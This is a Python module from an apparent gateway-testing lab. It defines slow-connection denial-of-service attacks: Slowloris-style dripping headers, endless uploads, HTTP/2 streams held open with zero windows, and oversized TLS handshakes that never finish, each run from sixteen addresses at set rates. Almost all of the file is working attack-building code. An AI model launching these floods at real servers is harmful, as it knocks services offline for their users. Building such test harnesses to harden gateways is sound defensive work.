"""Attacks that hold a gateway's connections or memory with requests that never end. Pure.

Each comes from sixteen addresses, and opens more connections than a gateway allows by default.
"""

from __future__ import annotations

from collections.abc import Callable, Mapping
from typing import Final

from nodegate.lab.attacks.catalogue import (
    FOREVER,
    HEADERS,
    NODE_INFO,
    Attack,
    AttackTarget,
    Protocol,
    Script,
    post_head,
)
from nodegate.model import Seconds

ADDRESSES: Final = 16

_CONNECTION_FACTOR: Final = 64
_DRIP_INTERVAL: Final = Seconds(5.0)  # well within a gateway's timeout for silent clients
_SMALL_BODY_BYTES: Final = 14_000  # nearly fills HAProxy's buffer
_LARGE_BODY_BYTES: Final = 98_000  # just under the body size limit of IRI's policy
_WITHHELD_BYTES: Final = 1000

_PREFACE: Final = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n"
_DATA, _HEADERS, _SETTINGS, _PING = 0, 1, 4, 6
"""HTTP/2 frame types (RFC 9113)."""
_END_STREAM, _ACK, _END_HEADERS = 1, 1, 4
"""HTTP/2 frame flags."""
_NO_WINDOW: Final = (4).to_bytes(2) + (0).to_bytes(4)
"""The HTTP/2 setting INITIAL_WINDOW_SIZE with the value 0, which forbids the server to send any body."""
_STREAM_IDS: Final = range(1, 41, 2)  # as many streams as a gateway allows on one connection

_HELLO_BYTES: Final = 131_000  # just under the largest ClientHello that OpenSSL accepts
_RECORD_BYTES: Final = 16_384
_HANDSHAKE_RECORD, _CLIENT_HELLO = b"\x16\x03\x01", b"\x01"


def _dripping(start: bytes, drip: bytes, protocol: Protocol = Protocol.HTTP1) -> Script:
    return Script(pieces=(start, drip), pause=_DRIP_INTERVAL, drips=True, timeout=FOREVER, protocol=protocol)


def _handshake(_: AttackTarget) -> Script:
    hello = _CLIENT_HELLO + _HELLO_BYTES.to_bytes(3) + bytes(_HELLO_BYTES)
    parts = (hello[start : start + _RECORD_BYTES] for start in range(0, len(hello), _RECORD_BYTES))
    records = b"".join(_HANDSHAKE_RECORD + len(part).to_bytes(2) + part for part in parts)
    return _dripping(records[:-_WITHHELD_BYTES], b"\0", Protocol.TLS)


def _headers(target: AttackTarget) -> Script:
    start = f"POST / HTTP/1.1\r\nHost: {target.host}\r\nX-Padding: {'a' * _SMALL_BODY_BYTES}\r\n"
    return _dripping(start.encode(), b"X-a: b\r\n")


def _upload(size: int) -> Callable[[AttackTarget], Script]:
    sent = b" " * (size - _WITHHELD_BYTES)
    return lambda target: _dripping(post_head(target, Content_Length=str(size)) + sent, b" ")


def _frame(kind: int, flags: int, stream: int, payload: bytes = b"") -> bytes:
    return len(payload).to_bytes(3) + bytes([kind, flags]) + stream.to_bytes(4) + payload


def _header_block(fields: Mapping[str, str]) -> bytes:
    """Encode headers as HPACK's uncompressed literals. Names and values must be shorter than 127 bytes."""
    block = bytearray()
    for name, value in fields.items():
        block.append(0)
        for text in (name.lower().encode(), value.encode()):
            block += bytes([len(text)]) + text
    return bytes(block)


def _http2_posts(target: AttackTarget, size: int, body: bytes, settings: bytes = b"") -> bytes:
    """Return the start of an HTTP/2 connection with a POST on each stream, which announces `size` bytes and sends
    `body`."""
    request_line = {":method": "POST", ":scheme": "http", ":authority": target.host, ":path": "/"}
    block = _header_block({**request_line, **HEADERS, "content-length": str(size)})
    flags = _END_STREAM if len(body) == size else 0
    frames = [_frame(_SETTINGS, 0, 0, settings), _frame(_SETTINGS, _ACK, 0)]
    for stream in _STREAM_IDS:
        frames += [_frame(_HEADERS, _END_HEADERS, stream, block), _frame(_DATA, flags, stream, body)]
    return _PREFACE + b"".join(frames)


def _streams(target: AttackTarget) -> Script:
    start = _http2_posts(target, _SMALL_BODY_BYTES, b" " * (_SMALL_BODY_BYTES - _WITHHELD_BYTES))
    drip = b"".join(_frame(_DATA, 0, stream, b" ") for stream in _STREAM_IDS)
    return _dripping(start, drip, Protocol.HTTP2)


def _responses(target: AttackTarget) -> Script:
    start = _http2_posts(target, len(NODE_INFO), NODE_INFO, _NO_WINDOW)
    return _dripping(start, _frame(_PING, 0, 0, bytes(8)), Protocol.HTTP2)


def _hold(
    name: str,
    description: str,
    script: Callable[[AttackTarget], Script],
    rate: float,
    *,
    needs_tls: bool = False,
) -> Attack:
    return Attack(
        f"hold-{name}",
        description,
        lambda target: (script(target),),
        forbidden=False,
        rate=rate,
        connection_factor=_CONNECTION_FACTOR,
        addresses=ADDRESSES,
        needs_tls=needs_tls,
    )


HOLDS: Final[tuple[Attack, ...]] = (
    _hold("idle", "connections that send nothing", lambda _: Script(pieces=(), timeout=FOREVER), 500.0),
    _hold("headers", "14 KB of headers that never end", _headers, 500.0),
    _hold("uploads", "bodies of 14 KB that never end", _upload(_SMALL_BODY_BYTES), 500.0),
    _hold("large-uploads", "bodies of 98 KB that never end", _upload(_LARGE_BODY_BYTES), 500.0),
    _hold("streams", "20 bodies that never end on each HTTP/2 connection", _streams, 300.0),
    _hold("responses", "20 responses that are never accepted on each HTTP/2 connection", _responses, 300.0),
    _hold(
        "handshakes", "TLS handshakes that never end (for an https URL)", _handshake, 500.0, needs_tls=True
    ),
)
